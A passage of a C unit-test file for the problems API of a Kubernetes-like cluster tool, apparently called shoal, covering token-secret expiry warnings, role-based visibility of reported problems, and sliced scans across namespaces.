    static const char key[] = "namespace/default/secret/ci/TokenSecretExpiring";
    static const char secret[] =
        "{\"metadata\":{\"name\":\"ci\",\"annotations\":{\"kubernetes.io/service-account.name\":"
        "\"default\"}},\"type\":\"kubernetes.io/service-account-token\"}";
    char viewer[65], editor[65];
    again("POST", secrets, secret, 201);
    again("POST", secrets, "{\"metadata\":{\"name\":\"a\"},\"stringData\":{\"token\":\"a\"}}", 201);
    rig.now.wall_ms += (3660 - 32) * DAY_MS;
    expect_no_problem("Expiring");
    rig.now.wall_ms += DAY_MS;
    expect_text(key, "severity", "warning");
    expect_text(key, "hint", "`shoal delete secret/ci -n default`");
    add_credential("{\"name\":\"v\",\"role\":\"view\",\"namespace\":\"default\"}", viewer);
    add_credential("{\"name\":\"e\",\"role\":\"edit\",\"namespace\":\"default\"}", editor);
    ck_assert(is_shown_to(editor, "secret/ci") && !is_shown_to(viewer, "secret/ci"));
    rig.now.wall_ms += 400 * DAY_MS;
    expect_text(key, "severity", "error");
    ck_assert_int_eq(ask_as(&rig, editor, "", "GET", PROBLEMS, NULL, &response), 401);
    again("DELETE", "/api/v1/namespaces/default/secrets/ci", NULL, 200);
    again("POST", secrets, secret, 201);
    expect_no_problem("TokenSecretExpiring");
}
END_TEST

/* ---- Visibility */

START_TEST(a_viewer_learns_nothing_about_secrets_or_nodes)
{
    char viewer[65], editor[65];
    add_credential("{\"name\":\"v\",\"role\":\"view\",\"namespace\":\"default\"}", viewer);
    add_credential("{\"name\":\"e\",\"role\":\"edit\",\"namespace\":\"default\"}", editor);
    add_web(SECRET_VARIABLE(""), "");
    add_deployment("db", ",\"nodeName\":\"n2\"");
    lose_node();
    (void)expect_problem(WEB_KEY "SecretMissing");
    ck_assert_ptr_nonnull(strstr(response.text, "causedBy"));
    ck_assert(is_shown_to(editor, "SecretMissing") && !is_shown_to(viewer, "Secret"));
    ck_assert(is_shown_to(viewer, "Unschedulable") && !is_shown_to(viewer, "NodeDown"));
}
END_TEST

/* The credential, and the problems that it reveals: of the node, in "default", and in "shop". */
static const struct {
    const char *credential, *query;
    bool sees[3];
} viewers[] = {
    {"{\"name\":\"u\",\"role\":\"view\"}", "", {true, true, true}},
    {"{\"name\":\"u\",\"role\":\"view\"}", "?namespace=shop", {false, false, true}},
    {"{\"name\":\"u\",\"role\":\"view\",\"namespace\":\"shop\"}", "", {false, false, true}},
    {"{\"name\":\"u\",\"role\":\"admin\",\"namespace\":\"shop\"}", "?namespace=default", {false}},
    {"{\"name\":\"u\",\"role\":\"none\"}", "", {false}},
};

START_TEST(users_see_only_what_they_may_read)
{
    char token[65], url[64];
    again("POST", "/api/v1/namespaces", "{\"metadata\":{\"name\":\"shop\"}}", 201);
    add_ingress("default", "a");
    add_ingress("shop", "b");
    rig_event(&rig, &(struct event){.kind = EVENT_PRESSURE, .payload = TEXT("the disk is full")});
    again("POST", "/shoal/v1/access", viewers[_i].credential, 200);
    TEXT_COPY(token, at(&response, "token"));
    TEXT_FORMAT(url, PROBLEMS "%s", viewers[_i].query);
    ck_assert_int_eq(ask_as(&rig, token, "", "GET", url, NULL, &response), 200);
    ck_assert_int_eq(strstr(response.text, "/DiskPressure") != NULL, viewers[_i].sees[0]);
    ck_assert_int_eq(strstr(response.text, "ingress/a") != NULL, viewers[_i].sees[1]);
    ck_assert_int_eq(strstr(response.text, "ingress/b") != NULL, viewers[_i].sees[2]);
}
END_TEST

START_TEST(a_scan_is_sliced_and_one_namespace_cannot_fill_it)
{
    struct rig_connection connection;
    size_t turns_count = 0;
    again("POST", "/api/v1/namespaces", "{\"metadata\":{\"name\":\"shop\"}}", 201);
    for (int i = 0; i < 110; i++) {
        char name[16];
        TEXT_FORMAT(name, "n%d", i);
        add_ingress("default", name);
    }
    add_ingress("shop", "b");
    rig.look_us = 500;
    rig_connect(&rig, &connection);
    put_request(&connection, "GET", PROBLEMS, "", "");
    for (; connection.output.size_bytes == 0; turns_count++) {
        rig.turn++;
        api_tick(rig.api);
    }
    response_free(&response);
    take_response(&connection, &response);
    rig_hang_up(&connection);
    ck_assert_uint_gt(turns_count, 20);
    ck_assert_uint_eq(items_count(), 102);
    ck_assert_ptr_nonnull(item("namespace/default/Truncated"));
    ck_assert_ptr_nonnull(item("namespace/shop/ingress/b/IngressDegraded"));
}
END_TEST

int main(void)
{
    Suite *suite = suite_create("api/problems");
    TCase *tcase = tcase_create("api");
    tcase_set_timeout(tcase, 60);
    tcase_add_checked_fixture(tcase, setup, teardown);
    tcase_add_test(tcase, a_healthy_cluster_has_no_problems);
    tcase_add_test(tcase, failing_pods_are_one_problem_of_their_workload);
    tcase_add_test(tcase, replicas_that_fit_nowhere_are_grouped_by_reason);
    tcase_add_test(tcase, the_name_of_a_compose_service_needs_no_pods);
    tcase_add_test(tcase, the_clients_of_a_workload_that_lost_its_node_follow_from_that_node);
    tcase_add_test(tcase, a_rollout_is_routine_until_it_is_an_outage);
    tcase_add_loop_test(tcase, a_slow_start_is_progressing_and_a_failed_one_is_not, 0,
                        ARRAY_LENGTH(starts));
    tcase_add_test(tcase, a_restarted_container_must_outlast_its_earlier_run);
    tcase_add_test(tcase, the_service_of_a_finished_job_has_no_problem);
    tcase_add_test(tcase, a_failed_job_is_a_problem);
    tcase_add_test(tcase, a_failed_experiment_is_no_problem);
    tcase_add_test(tcase, an_ingress_without_ready_pods_names_the_cause);
    tcase_add_loop_test(tcase, users_see_only_what_they_may_read, 0, ARRAY_LENGTH(viewers));
    tcase_add_test(tcase, a_scan_is_sliced_and_one_namespace_cannot_fill_it);
    tcase_add_loop_test(tcase, the_hint_of_a_pod_fits_its_cause, 0, ARRAY_LENGTH(causes));
    tcase_add_test(tcase, an_evicted_pod_keeps_its_hint_after_its_assignment);
    tcase_add_loop_test(tcase, the_hint_of_an_unschedulable_pod_fits_its_cause, 0,
                        ARRAY_LENGTH(vacancies));
    tcase_add_test(tcase, a_denial_that_quotes_a_tenant_shows_no_command);
    tcase_add_test(tcase, a_condition_that_quotes_a_container_shows_no_command);
    tcase_add_test(tcase, a_compose_service_is_changed_in_its_file);
    tcase_add_loop_test(tcase, a_running_pod_whose_config_is_gone_or_replaced_is_reported, 0,
                        ARRAY_LENGTH(references));
    tcase_add_test(tcase, a_pod_that_waited_for_its_secret_is_not_reported);
    tcase_add_test(tcase, a_running_pod_whose_volume_is_gone_or_replaced_is_reported);
    tcase_add_test(tcase, an_update_that_cannot_fetch_its_data_is_reported);
    tcase_add_test(tcase, the_pod_of_an_index_needs_only_its_own_volume);
    tcase_add_test(tcase, a_webhook_cannot_add_a_volume_per_index);
    tcase_add_test(tcase, a_restore_in_progress_is_shown);
    tcase_add_test(tcase, a_certificate_that_expires_soon_is_a_warning);
    tcase_add_test(tcase, a_credential_is_reported_before_it_expires);
    tcase_add_test(tcase, the_ca_is_reported_a_month_before_it_expires);
    tcase_add_test(tcase, a_token_secret_is_reported_a_month_before_it_expires);
    tcase_add_test(tcase, a_viewer_learns_nothing_about_secrets_or_nodes);
    suite_add_tcase(suite, tcase);
    SRunner *runner = srunner_create(suite);
    srunner_run_all(runner, CK_ENV);
    int failed = srunner_ntests_failed(runner);
    srunner_free(runner);
    return failed == 0 ? 0 : 1;
}
